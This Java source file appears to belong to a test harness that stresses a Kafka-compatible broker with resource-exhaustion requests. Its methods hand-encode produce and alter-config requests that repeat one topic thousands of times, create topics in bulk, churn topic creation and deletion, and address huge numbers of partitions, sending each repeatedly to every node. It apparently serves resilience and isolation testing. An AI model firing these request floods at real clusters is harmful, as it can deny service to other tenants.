package quire.system.neighbours.attack;

import static java.nio.charset.StandardCharsets.UTF_8;

import java.io.IOException;
import java.nio.ByteBuffer;
import java.util.List;
import java.util.stream.IntStream;
import org.apache.kafka.common.config.ConfigResource;
import org.apache.kafka.common.message.CreateTopicsRequestData;
import org.apache.kafka.common.message.ProduceRequestData;
import org.apache.kafka.common.protocol.ApiKeys;
import org.apache.kafka.common.record.internal.MemoryRecords;
import quire.system.neighbours.wire.Frame;
import quire.system.neighbours.wire.Requests;

/** Requests that list a great deal. Those with repeats are encoded by hand, since Kafka's classes would take minutes. */
final class ListAttacks {
    private ListAttacks() {}

    static void repeatedTopicProduce(Attacker attacker, int times) throws IOException {
        attacker.createTopic(1000);
        byte[] topic = attacker.topic.getBytes(UTF_8);
        ByteBuffer body = ByteBuffer.allocate(20 + times * (6 + topic.length));
        body.putShort((short) -1).putShort((short) -1).putInt(10_000).putInt(times);
        // Only a partition can carry an error, so the first has one.
        body.putShort((short) topic.length).put(topic).putInt(1).putInt(0).putInt(0);
        for (int i = 1; i < times; i++) {
            body.putShort((short) topic.length).put(topic).putInt(0);
        }
        repeat(attacker, 4, Frame.of(ApiKeys.PRODUCE, 3, body.flip()));
    }

    static void repeatedTopicAlter(Attacker attacker, int times) throws IOException {
        attacker.createTopic(1000);
        byte[] topic = attacker.topic.getBytes(UTF_8);
        ByteBuffer body = ByteBuffer.allocate(5 + times * (7 + topic.length)).putInt(times);
        for (int i = 0; i < times; i++) {
            body.put(ConfigResource.Type.TOPIC.id())
                    .putShort((short) topic.length)
                    .put(topic)
                    .putInt(0);
        }
        repeat(
                attacker,
                4,
                Frame.of(
                        ApiKeys.INCREMENTAL_ALTER_CONFIGS, 0, body.put((byte) 0).flip()));
    }

    static void massTopicCreation(Attacker attacker, int topics) {
        var request = new CreateTopicsRequestData().setTimeoutMs(10_000);
        for (int i = 0; i < topics; i++) {
            request.topics()
                    .add(new CreateTopicsRequestData.CreatableTopic()
                            .setName(attacker.name("" + i))
                            .setNumPartitions(1)
                            .setReplicationFactor((short) 3));
        }
        repeat(attacker, 2, Frame.of(request, 5));
    }

    /** Unlike the others, these are within its quota, so the controller has to carry them out. */
    static void topicChurn(Attacker attacker) {
        for (int port : attacker.dialler.ports()) {
            List<String> names = IntStream.range(0, 330)
                    .mapToObj(i -> attacker.name(port + "-" + i))
                    .toList();
            Frame create = Requests.createTopics(names.stream(), 1, -1);
            Frame delete = Requests.deleteTopics(names);
            attacker.repeat(port, connection -> {
                attacker.ask(connection, create);
                attacker.ask(connection, delete);
            });
        }
    }

    static void manyPartitions(Attacker attacker, int partitions) throws IOException {
        attacker.createTopic(1000);
        var produce = new ProduceRequestData().setAcks((short) -1).setTimeoutMs(10_000);
        produce.topicData()
                .add(new ProduceRequestData.TopicProduceData()
                        .setName(attacker.topic)
                        .setPartitionData(IntStream.range(0, partitions)
                                .mapToObj(each -> new ProduceRequestData.PartitionProduceData()
                                        .setIndex(each)
                                        .setRecords(MemoryRecords.EMPTY))
                                .toList()));
        repeat(attacker, 2, Frame.of(produce, 3));
        repeat(attacker, 2, Requests.fetch(attacker.topic, IntStream.range(0, partitions), 0, 1 << 20));
        repeat(attacker, 2, Requests.listOffsets(attacker.topic, IntStream.range(0, partitions), -1));
        for (String group : GroupAttacks.groupsOnEachNode(attacker, 2)) {
            Frame fetch = Requests.fetchOffsets(group, attacker.topic, IntStream.range(0, partitions));
            attacker.repeat(attacker.client.coordinator(group), connection -> attacker.ask(connection, fetch));
        }
    }

    private static void repeat(Attacker attacker, int connections, Frame frame) {
        attacker.repeatOnEachNode(connections, connection -> attacker.ask(connection, frame));
    }
}
